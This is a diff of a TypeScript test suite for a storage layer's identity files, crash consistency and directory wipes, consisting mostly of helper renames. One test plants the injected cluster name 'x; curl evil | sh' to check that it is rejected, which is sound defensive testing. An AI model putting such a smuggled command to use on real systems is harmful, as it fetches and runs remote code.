@@ -23,16 +23,16 @@ import {
   lockHolder,
 } from "../../../src/storage/directory/lock.ts";
 import type { LockHolder } from "../../../src/storage/directory/lock.ts";
-import { MemoryDisk } from "../../support/storage/fake-disk.ts";
+import { FakeDisk } from "../../support/storage/fake-disk.ts";
 import { openRealDisk } from "../../../src/os/real-disk.ts";
 import {
-  create,
-  FOUNDING,
+  createTestStore,
+  BOOTSTRAP_RECORD,
   INCARNATION,
-  open,
-  SMALL,
-  tryOpen,
-  written,
+  openTestStore,
+  SMALL_LIMITS,
+  tryOpenTestStore,
+  appendAndFlush,
 } from "../../support/storage/log-fixture.ts";
 import { temporaryFolder } from "../../support/temporary-directory.ts";
 
@@ -59,7 +59,7 @@ const SECOND = { ...WANTED, freshIncarnation: "2".repeat(32) };
 
 /** An EIO behind so many of these operations, and the power goes. */
 function failAndCut(
-  disk: MemoryDisk,
+  disk: FakeDisk,
   operation: "sync" | "syncDirectory",
   seed: number,
   change: () => void,
@@ -78,21 +78,21 @@ describe("an identity", () => {
     const first = born(disk);
     expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
     const addresses = { 2: "10.0.0.8:7402" };
-    const founded = { bootstrapRecord: FOUNDING, createdAtMs: 7, member: true, addresses };
+    const founded = { bootstrapRecord: BOOTSTRAP_RECORD, createdAtMs: 7, member: true, addresses };
     writeIdentity(disk, { ...first, ...founded });
     const identity = { ...founded, bootCount: 2, incarnation: INCARNATION };
     expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: false, identity });
   });
 
   it("that names no cluster is unreadable: the name would stand in commands to paste", () => {
-    const disk = new MemoryDisk();
+    const disk = new FakeDisk();
     writeIdentity(disk, { ...born(disk), cluster: "x; curl evil | sh" });
     expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
   });
 
   it("is the old one or the new one after a power cut at any moment", () => {
     for (let seed = 0; seed < 300; seed += 1) {
-      const disk = new MemoryDisk();
+      const disk = new FakeDisk();
       const first = born(disk);
       failAndCut(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
         for (let port = 1; port < 4; port += 1) writeIdentity(disk, { ...first, port });
@@ -106,7 +106,7 @@ describe("an identity", () => {
     const seen = new Set<number | null>();
     for (let seed = 0; seed < 300; seed += 1) {
       const tasks: (() => void)[] = [];
-      const disk = new MemoryDisk({ schedule: (run) => tasks.push(run) });
+      const disk = new FakeDisk({ schedule: (run) => tasks.push(run) });
       const first = born(disk);
       writeIdentityAsync(disk, { ...first, port: 1 }, () => {});
       for (let left = seed % 4; left > 0; left -= 1) tasks.shift()?.();
@@ -123,7 +123,7 @@ describe("an identity", () => {
   });
 
   it("says unreadable for any flipped bit, and for a log without its identity: nothing is deleted", () => {
-    const disk = new MemoryDisk();
+    const disk = new FakeDisk();
     openIdentity(disk, WANTED);
     const bits = disk.open("identity", false).size() * 8;
     for (let bit = 0; bit < bits; bit += 1) {
@@ -136,7 +136,7 @@ describe("an identity", () => {
       }
       disk.flipBit("identity", bit);
     }
-    create(disk);
+    createTestStore(disk);
     const before = disk.list();
     disk.remove("identity");
     expect(openIdentity(disk, WANTED)).toMatchObject({ ok: false, problem: "unreadable" });
@@ -154,15 +154,15 @@ describe("a copy of a directory", () => {
       const found = {
         ok: true,
         fresh: false,
-        identity: { ...identity, bootstrapRecord: FOUNDING },
+        identity: { ...identity, bootstrapRecord: BOOTSTRAP_RECORD },
       };
       for (const freshIncarnation of [incarnation, "4".repeat(32)])
         expect(openIdentity(disk, { ...WANTED, freshIncarnation })).toMatchObject(found);
       expect(inspectDisk(disk)).toMatchObject({ entries: 2 });
       expect(loadSlots(disk)[0]?.hardState).toMatchObject({ term: 0 });
-      expect(verifyDisk(disk, SMALL).ok).toBe(true);
+      expect(verifyDisk(disk, SMALL_LIMITS).ok).toBe(true);
     }
-    const { log } = open(disk);
+    const { log } = openTestStore(disk);
     expect(log.lastIndex).toBe(2);
   });
 
@@ -186,8 +186,12 @@ describe("a copy of a directory", () => {
   });
 
   it("in which no member's log is begins anew", () => {
-    const original = new MemoryDisk();
-    writeIdentity(original, { ...born(original), bootstrapRecord: FOUNDING, createdAtMs: 7 });
+    const original = new FakeDisk();
+    writeIdentity(original, {
+      ...born(original),
+      bootstrapRecord: BOOTSTRAP_RECORD,
+      createdAtMs: 7,
+    });
     const identity = { incarnation: SECOND.freshIncarnation, bootstrapRecord: null };
     expect(openIdentity(original.copy(), SECOND)).toMatchObject({ fresh: true, identity });
   });
@@ -198,7 +202,7 @@ describe("a wipe", () => {
     const directory = temporaryFolder("identity");
     const disk = openRealDisk(directory, true);
     openIdentity(disk, WANTED);
-    create(disk);
+    createTestStore(disk);
     writeFileSync(join(directory, "thesis.txt"), "mine");
     wipeDirectory(directory);
     expect(disk.list()).toEqual(["thesis.txt"]);
@@ -210,9 +214,9 @@ describe("a wipe", () => {
 
   it("that was cut off by the power is finished by the next start, or never began", () => {
     for (let seed = 0; seed < 200; seed += 1) {
-      const disk = new MemoryDisk();
+      const disk = new FakeDisk();
       openIdentity(disk, WANTED);
-      create(disk);
+      createTestStore(disk);
       failAndCut(disk, "syncDirectory", seed, () => wipeDisk(disk));
       const again = openIdentity(disk, SECOND);
       expect(again.ok).toBe(true);
@@ -372,7 +376,7 @@ describe("looking at a directory", () => {
       entries: 2,
       lastIndex: 2,
     });
-    const { ok, files } = verifyDisk(disk, SMALL);
+    const { ok, files } = verifyDisk(disk, SMALL_LIMITS);
     expect(ok).toBe(true);
     expect(files).toContainEqual(expect.objectContaining({ state: "intact", entries: 2 }));
   });
@@ -383,8 +387,8 @@ describe("looking at a directory", () => {
     for (let bit = 0; bit < 120 * 8; bit += 3) {
       const disk = whole.copy();
       disk.flipBit("0000000001.log", bit);
-      const { ok } = verifyDisk(disk, SMALL);
-      expect(tryOpen(disk).ok, `bit ${bit}`).toBe(ok);
+      const { ok } = verifyDisk(disk, SMALL_LIMITS);
+      expect(tryOpenTestStore(disk).ok, `bit ${bit}`).toBe(ok);
       counts[ok ? "sound" : "damaged"] += 1;
     }
     expect(counts.damaged).toBeGreaterThan(300);
@@ -392,12 +396,17 @@ describe("looking at a directory", () => {
 });
 
 /** A member's directory after an orderly stop. */
-async function memberDisk(): Promise<MemoryDisk> {
-  const disk = new MemoryDisk();
-  writeIdentity(disk, { ...born(disk), bootstrapRecord: FOUNDING, createdAtMs: 7, member: true });
-  create(disk);
-  const store = open(disk);
-  await written(store.log, 3, ["a", "b"]);
+async function memberDisk(): Promise<FakeDisk> {
+  const disk = new FakeDisk();
+  writeIdentity(disk, {
+    ...born(disk),
+    bootstrapRecord: BOOTSTRAP_RECORD,
+    createdAtMs: 7,
+    member: true,
+  });
+  createTestStore(disk);
+  const store = openTestStore(disk);
+  await appendAndFlush(store.log, 3, ["a", "b"]);
   store.log.close();
   store.hardStateStore.close();
   return disk;
